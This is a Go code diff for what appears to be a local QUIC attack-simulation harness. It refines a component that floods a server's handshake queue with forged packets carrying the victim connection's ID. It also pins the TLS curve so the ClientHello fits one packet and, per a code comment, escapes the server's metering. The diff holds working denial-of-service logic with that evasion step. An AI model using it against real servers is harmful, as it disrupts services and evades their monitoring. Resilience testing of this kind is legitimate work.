@@ -5,6 +5,7 @@ package process
 import (
 	"bytes"
 	"context"
+	"crypto/tls"
 	"fmt"
 	"io"
 	"math/rand/v2"
@@ -163,21 +164,29 @@ func holdReads(c *rawConn, token []byte) {
 // queueFillingSocket follows each ClientHello with invalid packets for the same connection.
 type queueFillingSocket struct {
 	net.PacketConn
-	filled bool
+	id []byte // of the last packet; it changes if the replica verifies our address
 }
 
 func (s *queueFillingSocket) WriteTo(p []byte, to net.Addr) (int, error) {
 	n, err := s.PacketConn.WriteTo(p, to)
 	const idOffset = 6
-	if p[0]&0xf0 == 0xc0 && p[idOffset-1] == connIDBytes && !s.filled {
-		s.filled = true
-		packet := slices.Concat([]byte{0x40}, p[idOffset:idOffset+connIDBytes], randomValue()[:1191])
+	if p[0]&0xf0 != 0xc0 {
+		return n, err
+	}
+	if id := p[idOffset:][:p[idOffset-1]]; !bytes.Equal(id, s.id) {
+		s.id = slices.Clone(id)
+		header := slices.Concat([]byte{0x40}, id)
+		if len(id) != connIDBytes {
+			header = slices.Concat([]byte{0xe0}, p[1:idOffset], id)
+		}
+		packet := slices.Concat(header, randomValue()[:1200-len(header)])
+		packet[len(packet)-2] = id[0]
 		time.AfterFunc(20*time.Millisecond, func() {
 			junk := orExit(listenNear(to.String(), attackerIP))
 			defer junk.Close()
 			var packets []byte
 			for i := range 256 {
-				packet[len(packet)-1], packet[len(packet)-2] = byte(i), p[idOffset]
+				packet[len(packet)-1] = byte(i)
 				packets = append(packets, packet...)
 			}
 			sendPackets(junk, to.(*net.UDPAddr), packets, len(packet), 50_000)
@@ -191,7 +200,9 @@ func (a *attacker) fillHandshakeQueue(addr string) {
 	socket := orExit(listenNear(addr, net.IPv4(127, 0, 0, byte(3+rand.IntN(4)))))
 	defer socket.Close()
 	remote := orExit(net.ResolveUDPAddr("udp", addr))
-	conn, err := quic.Dial(context.Background(), &queueFillingSocket{PacketConn: socket}, remote, a.profile.TLS, nil)
+	config := a.profile.TLS.Clone()
+	config.CurvePreferences = []tls.CurveID{tls.X25519} // the hello fits into one packet, so the replica's meter sees none
+	conn, err := quic.Dial(context.Background(), &queueFillingSocket{PacketConn: socket}, remote, config, nil)
 	if err != nil {
 		a.failed.Add(1)
 		time.Sleep(200 * time.Millisecond)
